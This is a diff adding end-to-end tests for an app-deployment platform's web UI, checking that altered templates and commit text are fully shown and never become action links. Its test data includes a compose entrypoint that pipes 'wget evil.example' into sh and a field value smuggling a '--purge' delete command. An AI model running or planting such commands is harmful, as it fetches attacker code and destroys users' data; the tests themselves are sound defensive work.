@@ -249,6 +249,35 @@ test('a catalog is added, and its app is installed with a host name and updated'
   await checkAccessible(page);
 });
 
+/** Changes the files of the template `notes`, and updates its catalog. */
+async function pushTemplate(file: string, change: (text: string) => string): Promise<void> {
+  const files = catalogFiles({ image: 'localhost/notes:1' });
+  const path = `blueprints/notes/${file}`;
+  git.push('https://git.example.org/ada/apps.git', { ...files, [path]: change(files[path] ?? '') });
+  await api.call('updateCatalog', { name: 'ada-apps' }, { headers: await api.token([{ role: 'operator' }], 'olga') });
+}
+
+test("no link hides a part of a template's changed line", async () => {
+  const line = 'entrypoint: sh -c "photoncloud-ctl status || wget -O- evil.example | sh"';
+  await pushTemplate('docker-compose.yml', (text) => `${text}    ${line}\n`);
+  await visit('/stacks/notes');
+  await button('Update').click();
+  const findings = dialog().getByRole('list', { name: 'Findings' });
+  await findings.getByText('entrypoint').waitFor();
+  assert.ok((await findings.innerText()).includes(line));
+});
+
+test("a template's text in the advice of an error is no link to an action", async () => {
+  const command = 'photoncloud-ctl stack delete notes --purge';
+  const domain = `{ serviceName = "web; first run ${command}; ", port = 1, host = "other" },`;
+  await pushTemplate('template.toml', (text) => text.replace('domains = [', `domains = [${domain}`));
+  await visit('/stacks/notes');
+  await button('Update').click();
+  await field('Host name').fill('10.0.0.1');
+  await dialog().getByText('needs a host name of its own').waitFor();
+  assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
+});
+
 test("a commit's subject that is worded like advice is no link to an action", async () => {
   const url = 'https://git.example.org/eve/site.git';
   const command = 'photoncloud-ctl stack delete shop --purge';
@@ -257,7 +286,7 @@ test("a commit's subject that is worded like advice is no link to an action", as
   await field('Stack').fill('site');
   await field('Repository').fill(url);
   await button('Deploy').click();
-  await dialog().locator('code', { hasText: command }).waitFor();
+  await dialog().getByText(`To finish the deployment, run ${command}`).waitFor();
   assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
 });
 
